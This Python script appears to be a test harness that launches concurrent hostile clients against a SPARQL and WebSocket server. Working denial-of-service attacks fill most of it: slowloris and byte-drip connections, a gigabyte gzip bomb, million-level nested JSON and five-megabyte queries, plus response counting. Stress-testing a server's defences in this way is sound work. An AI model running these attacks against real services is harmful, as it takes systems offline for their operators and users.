"""Clients that mean harm, in a process of their own: `attackers.py KIND HTTP WS COUNT`.

Prints `ready` when all are active, runs until standard input ends, and then prints the counts of responses as JSON.
"""

from __future__ import annotations

import asyncio
import json
import struct
import sys
import zlib
from collections import Counter
from typing import TYPE_CHECKING
from urllib.parse import urlsplit

if TYPE_CHECKING:
    from collections.abc import Awaitable, Callable

DRIP_S = 0.5
# Six attackers of one kind send about a gigabit a second. Bombs are sent as fast as they are refused.
PAUSES_S = {"bombs": 0.01, "deep": 0.05, "long": 0.25}
GIGABYTE = 1 << 30
GZIP_HEADER = b"\x1f\x8b\x08" + bytes(7)


def bomb(size: int = GIGABYTE) -> bytes:
    """Build a gzip body that inflates to `size` zero bytes, about a thousand times its length."""
    megabyte, count = bytes(1 << 20), size >> 20
    stream = zlib.compressobj(9, zlib.DEFLATED, -zlib.MAX_WBITS)
    # The block is self-contained, so it can be repeated.
    block = stream.compress(megabyte) + stream.flush(zlib.Z_FULL_FLUSH)
    checksum = 0
    for _ in range(count):
        checksum = zlib.crc32(megabyte, checksum)
    return GZIP_HEADER + block * count + stream.flush() + struct.pack("<II", checksum, size)


def build_text_frame(text: str) -> bytes:
    """Build a text frame with a mask of zero."""
    payload = text.encode()
    return struct.pack("!BBQ", 0x81, 0x80 | 127, len(payload)) + bytes(4) + payload


def build_post(path: str, body: bytes, *headers: str) -> bytes:
    """Build a keep-alive POST request."""
    lines = [f"POST {path} HTTP/1.1", "Host: x", *headers, f"Content-Length: {len(body)}", "", ""]
    return "\r\n".join(lines).encode() + body


UPGRADE = (
    b"GET /subscribe HTTP/1.1\r\nHost: x\r\nUpgrade: websocket\r\nConnection: Upgrade\r\n"
    b"Sec-WebSocket-Key: dGhlIHNhbXBsZSBub25jZQ==\r\nSec-WebSocket-Version: 13\r\n\r\n"
)
DEEP_JSON = "[" * 1_000_000
LONG_QUERY = "ASK { ?s ?p ?o } # " + "x" * 5_000_000
QUERY_HEADER = "Content-Type: application/sparql-query"
BOMB_HEADERS = ("Content-Encoding: gzip", "Content-Type: application/sparql-update")


class Attack:
    """Attack methods, and the response counts that all attackers of one process share."""

    def __init__(self, kind: str, http: str, ws: str) -> None:
        self.http, self.ws = http, ws
        self.pause_s = PAUSES_S.get(kind, 0)
        self.bomb = build_post("/update", bomb(), *BOMB_HEADERS) if kind == "bombs" else b""
        self.ended = asyncio.Event()
        self.responses: Counter[str] = Counter()
        self.ready = 0

    async def slowloris(self, _: int) -> None:
        """Send an endless header, one byte at a time."""
        reader, writer = await self._connect(self.http)
        writer.write(b"GET /query?query=ASK%7B%7D HTTP/1.1\r\nX-A: ")
        self.ready += 1
        while not self.ended.is_set():
            writer.write(b"b")
            await asyncio.sleep(DRIP_S)
        await self._hang_up(reader, writer)

    async def drip(self, _: int) -> None:
        """Send an endless body, one byte at a time."""
        reader, writer = await self._connect(self.http)
        writer.write(f"POST /query HTTP/1.1\r\nHost: x\r\n{QUERY_HEADER}\r\nContent-Length: 1000000\r\n\r\n".encode())
        self.ready += 1
        while not self.ended.is_set():
            writer.write(b"b")
            await asyncio.sleep(DRIP_S)
        await self._hang_up(reader, writer)

    async def idle(self, number: int) -> None:
        """Stay silent, either from the start or after the WebSocket handshake."""
        reader, writer = await self._connect(self.ws if number % 2 else self.http)
        if number % 2:
            writer.write(UPGRADE)
            await reader.readuntil(b"\r\n\r\n")
        self.ready += 1
        await self.ended.wait()
        await self._hang_up(reader, writer)

    async def bombs(self, _: int) -> None:
        """Send one-megabyte bodies that inflate to a gigabyte."""
        await self._repeat_request(self.bomb)

    async def deep(self, number: int) -> None:
        """Send JSON nested a million levels deep as a graph, a registration or a WebSocket message."""
        if number % 3 == 0:
            await self._repeat_request(
                build_post("/rdf-graph-store?default", DEEP_JSON.encode(), "Content-Type: application/ld+json")
            )
        elif number % 3 == 1:
            await self._repeat_request(
                build_post("/oauth/register", DEEP_JSON.encode(), "Content-Type: application/json")
            )
        else:
            await self._repeat_message(build_text_frame(DEEP_JSON))

    async def long(self, number: int) -> None:
        """Send five-megabyte queries as a body, a form or a WebSocket message."""
        if number % 3 == 0:
            await self._repeat_request(build_post("/query", LONG_QUERY.encode(), QUERY_HEADER))
        elif number % 3 == 1:
            body = b"query=" + b"%C3%A9x" * 700_000
            await self._repeat_request(build_post("/query", body, "Content-Type: application/x-www-form-urlencoded"))
        else:
            await self._repeat_message(build_text_frame(json.dumps({"subscribe": {"sparql": LONG_QUERY}})))

    async def _repeat_request(self, request: bytes) -> None:
        """Send a request repeatedly, each time on a new connection."""
        self.ready += 1
        while not self.ended.is_set():
            reader, writer = await self._connect(self.http)
            try:
                writer.write(request)
                self.responses[(await reader.readline()).split(b" ")[1].decode()] += 1
            except (ConnectionError, IndexError):
                self.responses["cut"] += 1
            await self._hang_up(reader, writer)
            await asyncio.sleep(self.pause_s)

    async def _repeat_message(self, message: bytes) -> None:
        """Send a WebSocket message repeatedly, and reconnect when the broker closes the connection."""
        reader, writer = await self._open_websocket()
        self.ready += 1
        while not self.ended.is_set():
            try:
                writer.write(message)
                outcome, is_open = await self._read_frame(reader)
            except (ConnectionError, asyncio.IncompleteReadError):
                outcome, is_open = "cut", False
            self.responses[outcome] += 1
            await asyncio.sleep(self.pause_s)
            if not is_open:
                writer.transport.abort()
                reader, writer = await self._open_websocket()
        await self._hang_up(reader, writer)

    async def _open_websocket(self) -> tuple[asyncio.StreamReader, asyncio.StreamWriter]:
        reader, writer = await self._connect(self.ws)
        writer.write(UPGRADE)
        await reader.readuntil(b"\r\n\r\n")
        return reader, writer

    @staticmethod
    async def _read_frame(reader: asyncio.StreamReader) -> tuple[str, bool]:
        """Read a frame. Return its error or close code, and whether the connection is still open."""
        first, size = await reader.readexactly(2)
        if size > 125:
            size = int.from_bytes(await reader.readexactly(2))
        payload = await reader.readexactly(size)
        if first == 0x88:
            return f"closed with {int.from_bytes(payload[:2])}", False
        return json.loads(payload)["error"], True

    async def _connect(self, url: str) -> tuple[asyncio.StreamReader, asyncio.StreamWriter]:
        address = urlsplit(url)
        return await asyncio.open_connection(address.hostname, address.port)

    async def _hang_up(self, reader: asyncio.StreamReader, writer: asyncio.StreamWriter) -> None:
        writer.transport.abort()
        if reader.at_eof():
            self.responses["closed"] += 1


async def run(attack: Attack, attacker: Callable[[int], Awaitable[None]], count: int) -> None:
    """Run `count` attackers concurrently, with staggered connections."""
    semaphore = asyncio.Semaphore(100)

    async def start_attacker(number: int) -> None:
        async with semaphore:
            await asyncio.sleep(0.01)
        try:
            await attacker(number)
        except (ConnectionError, asyncio.IncompleteReadError):
            attack.responses["cut"] += 1

    tasks = [asyncio.create_task(start_attacker(number)) for number in range(count)]
    while attack.ready < count or (attack.pause_s and attack.responses.total() < count):
        await asyncio.sleep(0.05)
    print("ready", flush=True)
    await asyncio.to_thread(sys.stdin.read)
    attack.ended.set()
    await asyncio.gather(*tasks)
    print(json.dumps(attack.responses), flush=True)


def main() -> None:
    """Run the attack that the command line names."""
    kind, http, ws, count = sys.argv[1:]
    attack = Attack(kind, http, ws)
    asyncio.run(run(attack, getattr(attack, kind), int(count)))


if __name__ == "__main__":
    main()
